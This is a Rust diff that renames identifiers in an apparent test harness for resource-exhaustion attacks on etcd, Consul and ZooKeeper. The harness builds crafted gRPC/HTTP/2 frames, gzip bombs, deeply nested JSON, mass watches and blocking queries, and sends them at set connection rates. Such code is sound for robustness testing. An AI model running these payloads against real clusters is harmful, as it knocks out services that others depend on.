@@ -8,19 +8,19 @@ use std::time::{Duration, Instant};
 use flate2::Compression;
 use flate2::write::GzEncoder;
 use quorate_realms::tree::ops::op;
-use quorate_wire::client::Grpc;
+use quorate_wire::client::GrpcClient;
 use quorate_wire::hpack;
-use quorate_wire::http2::{frame, put_head};
+use quorate_wire::http2::{frame, put_frame_header};
 use quorate_wire::protobuf::put_number;
 use serde_json::json;
 
-use crate::clients::{LOGIN, PUT, RANGE, SECRET, USER_ADD, http, multi, pair, record};
-use crate::support::keeper::Keeper;
+use crate::clients::{LOGIN, PUT, RANGE, SECRET, USER_ADD, encode_pair, http_request, multi, record};
+use crate::support::zk_client::ZkClient;
 
 pub struct Attack {
     pub name: &'static str,
     pub door: &'static str,
-    /// New connections per second, at most. Each stays open for about `HOLD_SECONDS`.
+    /// The maximum number of new connections per second. Each connection stays open for about `HOLD_SECONDS`.
     pub rate: u32,
     bytes: Vec<u8>,
 }
@@ -28,135 +28,144 @@ pub struct Attack {
 const HOLD_SECONDS: u32 = 10;
 
 impl Attack {
-    /// Returns the numbers of connections and of bytes sent.
-    pub fn run(&self, at: SocketAddr, until: Instant) -> (u32, usize) {
-        let (mut open, mut count, mut sent) = (VecDeque::new(), 0, 0);
-        while Instant::now() < until {
-            let next = Instant::now() + Duration::from_secs(1) / self.rate;
+    /// Runs the attack until `deadline`. Returns the number of connections opened and the number of bytes sent.
+    pub fn run(&self, addr: SocketAddr, deadline: Instant) -> (u32, usize) {
+        let (mut open_streams, mut count, mut sent_bytes) = (VecDeque::new(), 0, 0);
+        while Instant::now() < deadline {
+            let next_at = Instant::now() + Duration::from_secs(1) / self.rate;
             let stream = match self.door {
-                "zk" => Keeper::connect(at).map(Keeper::into_stream),
-                _ => TcpStream::connect_timeout(&at, Duration::from_secs(1)).ok(),
+                "zk" => ZkClient::connect(addr).map(ZkClient::into_stream),
+                _ => TcpStream::connect_timeout(&addr, Duration::from_secs(1)).ok(),
             };
             if let Some(mut stream) = stream {
                 stream.set_write_timeout(Some(Duration::from_secs(1))).unwrap();
-                let is_sent = |part: &&[u8]| Instant::now() < until && stream.write_all(part).is_ok();
-                sent += self.bytes.chunks(64 << 10).take_while(is_sent).map(<[u8]>::len).sum::<usize>();
-                open.push_back(stream);
+                let is_sent = |part: &&[u8]| Instant::now() < deadline && stream.write_all(part).is_ok();
+                sent_bytes += self.bytes.chunks(64 << 10).take_while(is_sent).map(<[u8]>::len).sum::<usize>();
+                open_streams.push_back(stream);
                 count += 1;
                 if count > self.rate * HOLD_SECONDS {
-                    open.pop_front();
+                    open_streams.pop_front();
                 }
             }
-            std::thread::sleep(next.saturating_duration_since(Instant::now()));
+            std::thread::sleep(next_at.saturating_duration_since(Instant::now()));
         }
-        (count, sent)
+        (count, sent_bytes)
     }
 }
 
-/// A connection with `count` calls. `body` writes the frames that follow the headers of each.
-fn streams(token: &[u8], path: &str, count: usize, body: impl Fn(&mut Grpc, &mut Vec<u8>, u32)) -> Vec<u8> {
-    let (mut grpc, mut header) = (Grpc::default(), Vec::new());
+/// Encodes a gRPC connection with `count` calls. `write_body` writes the frames that follow each call's headers.
+fn streams(
+    token: &[u8],
+    path: &str,
+    count: usize,
+    write_body: impl Fn(&mut GrpcClient, &mut Vec<u8>, u32),
+) -> Vec<u8> {
+    let (mut grpc, mut header) = (GrpcClient::default(), Vec::new());
     grpc.token = token.to_vec();
-    hpack::put(&mut header, (0, b"grpc-encoding"), b"gzip");
+    hpack::put_header(&mut header, (0, b"grpc-encoding"), b"gzip");
     let mut out = grpc.connect();
     for _ in 0..count {
-        let flags = out.len() + 4;
-        let stream = grpc.begin(&mut out, path);
-        out[flags] &= !frame::END_HEADERS;
-        put_head(&mut out, header.len(), frame::CONTINUATION, frame::END_HEADERS, stream);
+        let flags_offset = out.len() + 4;
+        let stream = grpc.start_call(&mut out, path);
+        out[flags_offset] &= !frame::END_HEADERS;
+        put_frame_header(&mut out, header.len(), frame::CONTINUATION, frame::END_HEADERS, stream);
         out.extend_from_slice(&header);
-        body(&mut grpc, &mut out, stream);
+        write_body(&mut grpc, &mut out, stream);
     }
     out
 }
 
 fn calls(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
-    streams(token, path, count, |grpc, out, stream| grpc.say(out, stream, message, true))
+    streams(token, path, count, |grpc, out, stream| grpc.write_message(out, stream, message, true))
 }
 
-fn compressed(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
+fn compressed_calls(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
     let mut encoder = GzEncoder::new(Vec::new(), Compression::default());
     encoder.write_all(message).unwrap();
-    let packed = encoder.finish().unwrap();
+    let gzipped = encoder.finish().unwrap();
     streams(token, path, count, |grpc, out, stream| {
-        let flag = out.len() + frame::HEAD;
-        grpc.say(out, stream, &packed, true);
-        out[flag] = 1;
+        let flag_offset = out.len() + frame::HEADER_BYTES;
+        grpc.write_message(out, stream, &gzipped, true);
+        out[flag_offset] = 1;
     })
 }
 
-fn zk(code: i32, record: &[u8]) -> Vec<u8> {
+fn zk_request(code: i32, record: &[u8]) -> Vec<u8> {
     [&[record.len() as i32 + 8, 1, code].map(i32::to_be_bytes).concat(), record].concat()
 }
 
 pub fn all(token: &[u8]) -> Vec<Attack> {
-    let doors = [("etcd", on_etcd(token)), ("consul", on_consul()), ("zk", on_zookeeper())];
-    let of_door = |(door, list): (_, List)| {
+    let doors = [("etcd", etcd_attacks(token)), ("consul", consul_attacks()), ("zk", zookeeper_attacks())];
+    let to_attacks = |(door, list): (_, AttackSpecs)| {
         list.into_iter().map(move |(name, rate, bytes)| Attack { name, door, rate, bytes })
     };
-    doors.into_iter().flat_map(of_door).collect()
+    doors.into_iter().flat_map(to_attacks).collect()
 }
 
 /// The name, the rate and the bytes of each attack.
-type List = Vec<(&'static str, u32, Vec<u8>)>;
+type AttackSpecs = Vec<(&'static str, u32, Vec<u8>)>;
 
-fn on_etcd(token: &[u8]) -> List {
-    let huge = vec![b'x'; (2 << 20) - 16];
+fn etcd_attacks(token: &[u8]) -> AttackSpecs {
+    let huge_value = vec![b'x'; (2 << 20) - 16];
     let unfinished = streams(b"", PUT, 60, |grpc, out, stream| {
-        grpc.say(out, stream, &vec![0; (2 << 20) - 5], false);
-        out.truncate(out.len() - frame::HEAD - frame::SIZE_MAX);
+        grpc.write_message(out, stream, &vec![0; (2 << 20) - 5], false);
+        out.truncate(out.len() - frame::HEADER_BYTES - frame::SIZE_MAX);
     });
-    let watch = pair(&pair(&[b'w'; 1000], b""), b"");
+    let watch = encode_pair(&encode_pair(&[b'w'; 1000], b""), b"");
     let watches = streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
-        (0..10_000).for_each(|_| grpc.say(out, stream, &watch, false));
+        (0..10_000).for_each(|_| grpc.write_message(out, stream, &watch, false));
     });
-    let mut sorted = pair(b"big/", b"big0");
-    put_number(&mut sorted, 3, 1); // The limit.
-    put_number(&mut sorted, 6, 3); // Sort by the revision of the last change.
+    let mut sorted_range = encode_pair(b"big/", b"big0");
+    put_number(&mut sorted_range, 3, 1); // The limit.
+    put_number(&mut sorted_range, 6, 3); // Sort by the revision of the last change.
     vec![
-        ("huge login", 5, compressed(b"", LOGIN, 1, &pair(&huge, b""))),
-        ("long role name", 5, calls(token, "/etcdserverpb.Auth/RoleAdd", 1, &pair(&huge[..33_000], b""))),
+        ("huge login", 5, compressed_calls(b"", LOGIN, 1, &encode_pair(&huge_value, b""))),
+        (
+            "long role name",
+            5,
+            calls(token, "/etcdserverpb.Auth/RoleAdd", 1, &encode_pair(&huge_value[..33_000], b"")),
+        ),
         ("unfinished messages", 1, unfinished),
-        ("gzip", 1, compressed(b"", PUT, 400, &pair(b"k", &huge))),
-        ("new users", 1, calls(b"", USER_ADD, 1000, &pair(b"user", b"password"))),
+        ("gzip", 1, compressed_calls(b"", PUT, 400, &encode_pair(b"k", &huge_value))),
+        ("new users", 1, calls(b"", USER_ADD, 1000, &encode_pair(b"user", b"password"))),
         ("etcd watches", 1, watches),
-        ("unread ranges", 1, calls(token, RANGE, 1000, &pair(b"big/0", b""))),
-        ("sorted ranges", 1, calls(token, RANGE, 24, &sorted)),
+        ("unread ranges", 1, calls(token, RANGE, 1000, &encode_pair(b"big/0", b""))),
+        ("sorted ranges", 1, calls(token, RANGE, 24, &sorted_range)),
     ]
 }
 
-fn on_consul() -> List {
+fn consul_attacks() -> AttackSpecs {
     let node =
         json!({"Node": "n".repeat(4000), "Address": "127.0.0.1", "Checks": vec![json!({"Name": "c"}); 600]});
     let query = json!({"Name": "q".repeat(33_000), "Service": {"Service": "web"}});
-    let trees = |prefix: &str, last: &str| {
-        let mut all = vec![json!({"KV": {"Verb": "get-tree", "Key": prefix}}); 127];
-        all.push(json!({"KV": {"Verb": last, "Key": "key"}}));
-        json!(all).to_string()
+    let tree_txn = |prefix: &str, last_verb: &str| {
+        let mut ops = vec![json!({"KV": {"Verb": "get-tree", "Key": prefix}}); 127];
+        ops.push(json!({"KV": {"Verb": last_verb, "Key": "key"}}));
+        json!(ops).to_string()
     };
-    let deep = format!(r#"[{{"X":{}{}0{}}}]"#, "[".repeat(120), "0,".repeat(100_000), "]".repeat(120));
-    let parked = "GET /v1/kv/key?index=999999999&wait=60s";
+    let nested_json = format!(r#"[{{"X":{}{}0{}}}]"#, "[".repeat(120), "0,".repeat(100_000), "]".repeat(120));
+    let blocking_query = "GET /v1/kv/key?index=999999999&wait=60s";
     vec![
-        ("huge registration", 5, http("PUT /v1/catalog/register", SECRET, &node.to_string())),
-        ("long query name", 5, http("POST /v1/query", SECRET, &query.to_string())),
-        ("reading transaction", 2, http("PUT /v1/txn", SECRET, &trees("big/", "get-tree"))),
-        ("writing transaction", 2, http("PUT /v1/txn", SECRET, &trees("big/", "set"))),
-        ("denied transaction", 5, http("PUT /v1/txn", "", &trees("many/", "set"))),
-        ("pretty", 2, http("POST /v1/internal/acl/authorize?pretty", "", &deep)),
-        ("template", 5, http(&format!("GET /v1/query/{}/execute", "t".repeat(10_000)), "", "")),
-        ("parked queries", 30, http(parked, SECRET, &"x".repeat(200_000))),
-        ("unread values", 10, http("GET /v1/kv/big/0", SECRET, "").repeat(10_000)),
+        ("huge registration", 5, http_request("PUT /v1/catalog/register", SECRET, &node.to_string())),
+        ("long query name", 5, http_request("POST /v1/query", SECRET, &query.to_string())),
+        ("reading transaction", 2, http_request("PUT /v1/txn", SECRET, &tree_txn("big/", "get-tree"))),
+        ("writing transaction", 2, http_request("PUT /v1/txn", SECRET, &tree_txn("big/", "set"))),
+        ("denied transaction", 5, http_request("PUT /v1/txn", "", &tree_txn("many/", "set"))),
+        ("pretty", 2, http_request("POST /v1/internal/acl/authorize?pretty", "", &nested_json)),
+        ("template", 5, http_request(&format!("GET /v1/query/{}/execute", "t".repeat(10_000)), "", "")),
+        ("parked queries", 30, http_request(blocking_query, SECRET, &"x".repeat(200_000))),
+        ("unread values", 10, http_request("GET /v1/kv/big/0", SECRET, "").repeat(10_000)),
     ]
 }
 
-fn on_zookeeper() -> List {
-    let most = i32::MAX.to_be_bytes();
+fn zookeeper_attacks() -> AttackSpecs {
+    let int_max = i32::MAX.to_be_bytes();
     let removal =
-        multi([(op::REMOVE_RECURSIVE, record("/many", &most)), (op::CHECK, record("/none", &most))]);
-    let watch = |n| zk(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
+        multi([(op::REMOVE_RECURSIVE, record("/many", &int_max)), (op::CHECK, record("/none", &int_max))]);
+    let watch = |n| zk_request(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
     vec![
-        ("failing removal", 2, zk(op::MULTI, &removal)),
+        ("failing removal", 2, zk_request(op::MULTI, &removal)),
         ("zk watches", 1, (0..5000).flat_map(watch).collect()),
-        ("unread znodes", 1, zk(op::GET_DATA, &record("/big", &[0])).repeat(1000)),
+        ("unread znodes", 1, zk_request(op::GET_DATA, &record("/big", &[0])).repeat(1000)),
     ]
 }
